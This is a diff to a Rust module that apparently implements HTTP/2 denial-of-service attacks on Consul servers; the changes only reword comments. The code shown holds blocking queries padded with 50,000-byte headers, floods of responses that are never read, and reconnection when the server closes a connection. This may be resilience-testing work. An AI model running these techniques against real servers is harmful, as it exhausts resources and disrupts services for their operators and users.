@@ -1,4 +1,4 @@
-//! HTTP/2 by hand, for what no client library would do: it sends questions and never reads an answer.
+//! A hand-written HTTP/2 client that does what no library would: sends requests and never reads the responses.
 
 use std::io::{self, ErrorKind, Read, Write};
 use std::net::TcpStream;
@@ -18,38 +18,38 @@ const CONTINUATION: u8 = 9;
 const ACKNOWLEDGED: u8 = 1;
 const END_STREAM: u8 = 1;
 const END_HEADERS: u8 = 4;
-/// The largest frame that every server takes.
+/// The largest frame size that every server accepts.
 const FRAME_BYTES_MAX: usize = 16_384;
 
-/// Connections with blocking queries, and queries on each.
+/// Number of connections with blocking queries, and of queries per connection.
 const CONNECTIONS: u8 = 20;
 const QUERIES: u32 = 1000;
-/// Headers of each question: below what servers usually take.
+/// Header bytes per request; below the usual server limit.
 const FILLER_BYTES: usize = 50_000;
-/// Answers that are never read.
+/// Number of responses that are never read.
 const UNREAD: u32 = 250;
-/// How soon a client notices that the server has closed its connection.
+/// Ping interval, which bounds how long a client takes to notice a closed connection.
 const BETWEEN_PINGS: Duration = Duration::from_millis(200);
 
-/// Whether the server speaks HTTP/2 on its plain port.
+/// Checks that the server supports HTTP/2 on its plaintext port.
 pub(super) fn is_spoken(target: &AttackTarget) -> Result<()> {
-    Http2Connection::open(target, 0).map(drop).context("the server speaks no HTTP/2 on its plain port")
+    Http2Connection::open(target, 0).map(drop).context("the server does not support HTTP/2 on its plaintext port")
 }
 
-/// Queries that wait for a change, each with headers that the server may keep until then.
+/// Sends blocking queries with large headers that the server may retain while they wait.
 pub(super) fn blocking_queries(target: &AttackTarget) -> Result<u64> {
     let now = Request::new("GET", "/v1/health/service/none").send(target.http)?;
-    let index = now.header("x-consul-index").context("an answer without index")?;
+    let index = now.header("x-consul-index").context("response has no index")?;
     let path = format!("/v1/health/service/none?index={index}&wait=60s");
     attack(target, CONNECTIONS, QUERIES, FILLER_BYTES, |_| path.clone())
 }
 
-/// Large answers that no other question shares.
+/// Requests large responses that cannot be shared between requests.
 pub(super) fn unread(target: &AttackTarget) -> Result<u64> {
     attack(target, 1, UNREAD, 0, |turn| format!("/v1/health/service/large?filter=Service.Port!={turn}"))
 }
 
-/// Opens connections with `questions` on each, and a new one for each that the server closes.
+/// Opens connections with `questions` requests each, and replaces every connection that the server closes.
 fn attack(
     target: &AttackTarget,
     connections: u8,
@@ -91,7 +91,7 @@ impl Http2Connection {
     }
 
     fn send_request(&mut self, stream: u32, path: &str, filler: usize) -> io::Result<()> {
-        // GET, http, then `:path` and `:authority` by their numbers in the static table.
+        // GET, http, then `:path` and `:authority` by their indexes in the static table.
         let mut block = vec![0x82, 0x86, 0x04];
         text(&mut block, path.as_bytes());
         block.push(0x01);
@@ -110,7 +110,7 @@ impl Http2Connection {
         Ok(())
     }
 
-    /// Keeps the connection open until the attack ends; fails when the server has closed it.
+    /// Keeps the connection open until the attack ends. Fails if the server closes it.
     fn stay(&mut self, target: &AttackTarget) -> io::Result<()> {
         while let Some(left) = target.time_left() {
             std::thread::sleep(left.min(BETWEEN_PINGS));
@@ -128,7 +128,7 @@ fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
     frame
 }
 
-/// A string of HPACK: its length in groups of seven bits, and itself as it is.
+/// Appends an HPACK string: the length in 7-bit groups, then the raw bytes.
 fn text(block: &mut Vec<u8>, text: &[u8]) {
     const PREFIX_MAX: usize = 127;
     match text.len().checked_sub(PREFIX_MAX) {
